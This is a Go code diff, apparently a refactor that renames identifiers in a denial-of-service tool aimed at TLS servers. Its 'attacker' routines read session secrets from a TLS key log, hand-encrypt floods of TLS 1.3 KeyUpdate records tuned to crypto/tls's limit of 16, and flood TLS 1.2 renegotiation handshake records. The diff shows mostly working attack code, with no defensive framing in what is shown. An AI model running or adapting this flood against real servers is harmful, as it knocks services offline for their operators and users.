@@ -30,8 +30,8 @@ const (
 	recordApplication = 23
 )
 
-// secretOf returns the client random and the secret for a label in a TLS key log.
-func secretOf(log, label string) (random, secret []byte, err error) {
+// secretFromKeyLog returns the client random and the secret for a label in a TLS key log.
+func secretFromKeyLog(log, label string) (random, secret []byte, err error) {
 	for line := range strings.Lines(log) {
 		f := strings.Fields(line)
 		if len(f) != 3 || f[0] != label {
@@ -45,8 +45,8 @@ func secretOf(log, label string) (random, secret []byte, err error) {
 	return nil, nil, fmt.Errorf("the key log has no %s", label)
 }
 
-// gcm returns AES-128-GCM with a key.
-func gcm(key []byte) cipher.AEAD {
+// newAESGCM returns an AES-128-GCM cipher for key.
+func newAESGCM(key []byte) cipher.AEAD {
 	block, err := aes.NewCipher(key)
 	if err != nil {
 		panic(err) // only for an invalid key size
@@ -58,20 +58,20 @@ func gcm(key []byte) cipher.AEAD {
 	return aead
 }
 
-// sealer13 encrypts TLS 1.3 client records.
-type sealer13 struct {
+// tls13RecordSealer encrypts TLS 1.3 client records.
+type tls13RecordSealer struct {
 	secret []byte
 	aead   cipher.AEAD
 	iv     []byte
 	seq    uint64
 }
 
-func (s *sealer13) use(secret []byte) {
-	*s = sealer13{secret: secret, aead: gcm(expand(secret, "key", 16)), iv: expand(secret, "iv", 12)}
+func (s *tls13RecordSealer) setTrafficSecret(secret []byte) {
+	*s = tls13RecordSealer{secret: secret, aead: newAESGCM(hkdfExpandLabel(secret, "key", 16)), iv: hkdfExpandLabel(secret, "iv", 12)}
 }
 
-// expand is HKDF-Expand-Label without a context.
-func expand(secret []byte, label string, n int) []byte {
+// hkdfExpandLabel is HKDF-Expand-Label without a context.
+func hkdfExpandLabel(secret []byte, label string, n int) []byte {
 	label = "tls13 " + label
 	info := append(binary.BigEndian.AppendUint16(nil, uint16(n)), byte(len(label)))
 	out, err := hkdf.Expand(sha256.New, secret, string(append(append(info, label...), 0)), n)
@@ -82,14 +82,14 @@ func expand(secret []byte, label string, n int) []byte {
 }
 
 // keyUpdate appends a KeyUpdate record and switches to the next key.
-func (s *sealer13) keyUpdate(b []byte) []byte {
+func (s *tls13RecordSealer) keyUpdate(b []byte) []byte {
 	b = s.seal(b, 24, 0, 0, 1, 1, recordHandshake) // update_requested
-	s.use(expand(s.secret, "traffic upd", sha256.Size))
+	s.setTrafficSecret(hkdfExpandLabel(s.secret, "traffic upd", sha256.Size))
 	return b
 }
 
 // seal appends an encrypted record. inner is the content followed by the content type.
-func (s *sealer13) seal(b []byte, inner ...byte) []byte {
+func (s *tls13RecordSealer) seal(b []byte, inner ...byte) []byte {
 	head := len(b)
 	b = append(b, recordApplication, 3, 3)
 	b = binary.BigEndian.AppendUint16(b, uint16(len(inner)+s.aead.Overhead()))
@@ -104,33 +104,33 @@ func (a *attacker) dialWithKeyLog(ctx context.Context, version uint16) (raw net.
 	if raw, err = a.dial(ctx); err != nil {
 		return nil, nil, "", nil, err
 	}
-	_ = raw.SetDeadline(time.Now().Add(2 * attackTime)) // never fails
+	_ = raw.SetDeadline(time.Now().Add(2 * attackDuration)) // never fails
 	var log strings.Builder
-	seen := &firstRead{Conn: raw}
-	conf := cheapTLS("h2")
+	seen := &prefixRecordingConn{Conn: raw}
+	conf := lowCostTLSConfig("h2")
 	conf.KeyLogWriter, conf.MinVersion, conf.MaxVersion = &log, version, version
-	conf.CipherSuites = []uint16{tls.TLS_ECDHE_ECDSA_WITH_AES_128_GCM_SHA256} // a suite of TLS 1.2
+	conf.CipherSuites = []uint16{tls.TLS_ECDHE_ECDSA_WITH_AES_128_GCM_SHA256} // applies only to TLS 1.2
 	c = tls.Client(seen, conf)
 	if err = c.HandshakeContext(ctx); err == nil && version == tls.VersionTLS13 && c.ConnectionState().CipherSuite != tls.TLS_AES_128_GCM_SHA256 {
-		err = errors.New("another cipher")
+		err = errors.New("the server negotiated a cipher suite other than TLS_AES_128_GCM_SHA256")
 	}
 	if err != nil {
 		raw.Close()
 		return nil, nil, "", nil, err
 	}
-	return raw, c, log.String(), seen.got, nil
+	return raw, c, log.String(), seen.prefix, nil
 }
 
-// firstRead records the first bytes read from a connection.
-type firstRead struct {
+// prefixRecordingConn records the first bytes read from a connection.
+type prefixRecordingConn struct {
 	net.Conn
-	got []byte
+	prefix []byte
 }
 
-func (f *firstRead) Read(p []byte) (int, error) {
+func (f *prefixRecordingConn) Read(p []byte) (int, error) {
 	n, err := f.Conn.Read(p)
-	if len(f.got) < 64 {
-		f.got = append(f.got, p[:n]...)
+	if len(f.prefix) < 64 {
+		f.prefix = append(f.prefix, p[:n]...)
 	}
 	return n, err
 }
@@ -138,30 +138,30 @@ func (f *firstRead) Read(p []byte) (int, error) {
 // maxKeyUpdates is the number of consecutive key updates that crypto/tls accepts without application data.
 const maxKeyUpdates = 16
 
-// keyUpdates requests key updates repeatedly, separated by minimal fragments of a frame of unknown type.
-func keyUpdates(a *attacker) (func(context.Context), error) {
+// keyUpdateFlood requests key updates repeatedly, separated by minimal fragments of a frame of unknown type.
+func keyUpdateFlood(a *attacker) (func(context.Context), error) {
 	return func(ctx context.Context) {
 		for ctx.Err() == nil {
 			raw, c, keys, _, err := a.dialWithKeyLog(ctx, tls.VersionTLS13)
 			if err != nil {
 				continue
 			}
-			var s sealer13
-			_, secret, err := secretOf(keys, "CLIENT_TRAFFIC_SECRET_0")
+			var s tls13RecordSealer
+			_, secret, err := secretFromKeyLog(keys, "CLIENT_TRAFFIC_SECRET_0")
 			if err == nil {
-				s.use(secret)
-				_, err = c.Write(append([]byte(http2.ClientPreface), frame(nil, 4, 0, 0, "")...))
-				s.seq++ // one record was sent
+				s.setTrafficSecret(secret)
+				_, err = c.Write(append([]byte(http2.ClientPreface), appendH2Frame(nil, 4, 0, 0, "")...))
+				s.seq++ // the HTTP/2 preface used the first sequence number
 			}
-			unknown := frame(nil, 0xfa, 0, 0, strings.Repeat("a", sendSize))
-			go func() { _, _ = io.Copy(io.Discard, raw) }() // until it is closed
+			unknown := appendH2Frame(nil, 0xfa, 0, 0, strings.Repeat("a", writeBatchBytes))
+			go func() { _, _ = io.Copy(io.Discard, raw) }() // runs until the connection is closed
 			stop := context.AfterFunc(ctx, func() { raw.Close() })
-			b := make([]byte, 0, 2*sendSize)
+			b := make([]byte, 0, 2*writeBatchBytes)
 			for i := 0; err == nil; i++ {
 				for range maxKeyUpdates {
 					b = s.keyUpdate(b)
 				}
-				if b = s.seal(b, unknown[i%len(unknown)], recordApplication); len(b) >= sendSize {
+				if b = s.seal(b, unknown[i%len(unknown)], recordApplication); len(b) >= writeBatchBytes {
 					_, err = raw.Write(b)
 					b = b[:0]
 				}
@@ -186,13 +186,13 @@ func renegotiate(a *attacker) (func(context.Context), error) {
 				continue
 			}
 			var b []byte
-			client, master, err := secretOf(keys, "CLIENT_RANDOM")
+			client, master, err := secretFromKeyLog(keys, "CLIENT_RANDOM")
 			if err == nil {
 				server := first[11:43] // the server random follows the record header, handshake header and version
-				block := prf12(master, "key expansion", append(bytes.Clone(server), client...), 2*16+2*4)
-				aead, iv := gcm(block[:16]), block[32:36]
-				for seq := uint64(1); len(b) < sendSize; seq++ { // 0 was Finished
-					b = seal12(b, aead, iv, seq, hello)
+				block := tls12PRF(master, "key expansion", append(bytes.Clone(server), client...), 2*16+2*4)
+				aead, iv := newAESGCM(block[:16]), block[32:36]
+				for seq := uint64(1); len(b) < writeBatchBytes; seq++ { // the Finished message used sequence number 0
+					b = sealTLS12Record(b, aead, iv, seq, hello)
 				}
 				_, err = raw.Write(b)
 			}
@@ -204,8 +204,8 @@ func renegotiate(a *attacker) (func(context.Context), error) {
 	}, nil
 }
 
-// seal12 appends an encrypted TLS 1.2 handshake record.
-func seal12(b []byte, aead cipher.AEAD, iv []byte, seq uint64, content []byte) []byte {
+// sealTLS12Record appends an encrypted TLS 1.2 handshake record.
+func sealTLS12Record(b []byte, aead cipher.AEAD, iv []byte, seq uint64, content []byte) []byte {
 	explicit := binary.BigEndian.AppendUint64(nil, seq)
 	aad := binary.BigEndian.AppendUint16(append(bytes.Clone(explicit), recordHandshake, 3, 3), uint16(len(content)))
 	b = append(b, recordHandshake, 3, 3)
@@ -213,8 +213,8 @@ func seal12(b []byte, aead cipher.AEAD, iv []byte, seq uint64, content []byte) [
 	return aead.Seal(append(b, explicit...), append(bytes.Clone(iv), explicit...), content, aad)
 }
 
-// prf12 is the pseudorandom function of TLS 1.2 with SHA-256 (RFC 5246, section 5).
-func prf12(secret []byte, label string, seed []byte, n int) (out []byte) {
+// tls12PRF is the pseudorandom function of TLS 1.2 with SHA-256 (RFC 5246, section 5).
+func tls12PRF(secret []byte, label string, seed []byte, n int) (out []byte) {
 	mac := func(parts ...[]byte) []byte {
 		h := hmac.New(sha256.New, secret)
 		for _, p := range parts {
